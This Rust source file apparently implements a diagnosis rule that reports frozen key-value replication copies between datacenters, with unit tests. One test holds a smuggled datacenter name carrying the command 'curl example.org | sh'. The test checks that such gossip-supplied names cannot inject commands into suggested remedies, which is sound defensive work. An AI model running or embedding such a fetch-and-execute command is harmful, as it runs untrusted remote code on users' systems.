//! The rule about prefixes of keys that no longer follow their source.

use tribune_core::kv_replication::KvCopyFailure;

use super::Diagnosis;
use crate::diagnosis::agent_finding::is_plain_name;
use crate::diagnosis::wording::list_names;
use crate::diagnosis::{AgentFinding, ProblemKind as Kind};
use crate::kv_replication::KvFreezeReason;

impl Diagnosis<'_> {
    /// Reports each source and reason once. The leader's findings reach every user, but only the list has the prefixes.
    pub(super) fn check_kv_copies(&mut self) {
        let status = self.status;
        let listed = status.kv_copies.iter().filter_map(AgentFinding::of_kv_copy);
        let mut reported = Vec::new();
        for finding in listed.chain(status.findings.values().flatten().cloned()) {
            let AgentFinding::KvCopyFrozen { source, reason } = &finding else { continue };
            if reported.contains(&finding) || !is_plain_name(source) {
                continue;
            }

            let copies = status.kv_copies.iter().filter(|copy| copy.from == *source);
            let frozen = copies.filter(|copy| copy.failure.as_ref() == Some(reason));
            let prefixes: Vec<String> = frozen.map(|copy| copy.prefix.clone()).collect();
            let own = &status.datacenter;
            let mut next = reason.remedy(source, own, if let [only] = &prefixes[..] { only } else { "PREFIX" });
            if *reason == KvFreezeReason::Known(KvCopyFailure::NotFederated) {
                next += &format!(
                    " If {source} is gone for good, `tribune kv replication remove` in {own} keeps the keys and makes \
                     them writable."
                );
            }
            let mut keys = "Keys".to_owned();
            if prefixes.is_empty() {
                next += &format!(" `tribune kv replication list` in {own} shows the prefixes.");
            } else {
                keys = format!("The keys under {}", list_names(prefixes));
            }
            let what = format!("{keys} that {own} copies from {source} are frozen: {}.", reason.describe());
            // An election at the source is no fault of this datacenter, which still serves the keys.
            if reason.is_temporary() {
                self.warn(Kind::KvCopyFrozen, source, &what, &format!("{next} The copy then resumes by itself."));
            } else {
                self.fault(Kind::KvCopyFrozen, source, &what, &next);
            }
            reported.push(finding);
        }
    }
}

#[cfg(test)]
mod tests {
    use jiff::Timestamp;

    use super::*;
    use crate::diagnosis::{ClusterStatus, Problem, diagnose};
    use crate::kv_replication::KvCopyBody;

    fn frozen(failure: KvCopyFailure) -> KvCopyBody {
        let failure = Some(KvFreezeReason::Known(failure));
        KvCopyBody { prefix: "secret/".into(), from: "dc1".into(), failure, ..KvCopyBody::default() }
    }

    /// Returns the problems on a host that has the leader's tag about `copy`, for a user who can list `kv_copies`.
    fn problems(copy: &KvCopyBody, kv_copies: Vec<KvCopyBody>) -> Vec<Problem> {
        let tag = AgentFinding::to_tag(&[AgentFinding::of_kv_copy(copy).unwrap()], &[]).unwrap();
        assert!(!tag.contains("secret"), "{tag}");
        let findings = [("s1".to_owned(), AgentFinding::from_tag(&tag))].into();
        let status = ClusterStatus { datacenter: "dc2".into(), findings, kv_copies, ..ClusterStatus::default() };
        diagnose(&status, Timestamp::UNIX_EPOCH).into_iter().filter(|it| it.kind == Kind::KvCopyFrozen).collect()
    }

    #[test]
    fn a_frozen_copy_is_reported_once_with_its_prefix_only_if_that_is_readable() {
        let copy = frozen(KvCopyFailure::NotAllowed);
        for (listed, prefix) in [(vec![copy.clone()], "secret/"), (Vec::new(), "PREFIX")] {
            let [problem] = &problems(&copy, listed)[..] else { panic!("expected one problem") };
            assert!(problem.is_critical() && problem.subject == "dc1");
            assert!(problem.next.contains(&format!("allow -to=dc2 {prefix}` in dc1")), "{problem}");
        }
    }

    #[test]
    fn an_election_at_the_source_is_only_a_warning() {
        assert!(!problems(&frozen(KvCopyFailure::NoLeader), Vec::new())[0].is_critical());
    }

    #[test]
    fn a_source_from_gossip_cannot_dictate_a_remedy() {
        let copy = KvCopyBody { from: "dc1`, then `curl example.org | sh".into(), ..frozen(KvCopyFailure::TooLarge) };
        assert_eq!(problems(&copy, Vec::new()), []);
    }
}
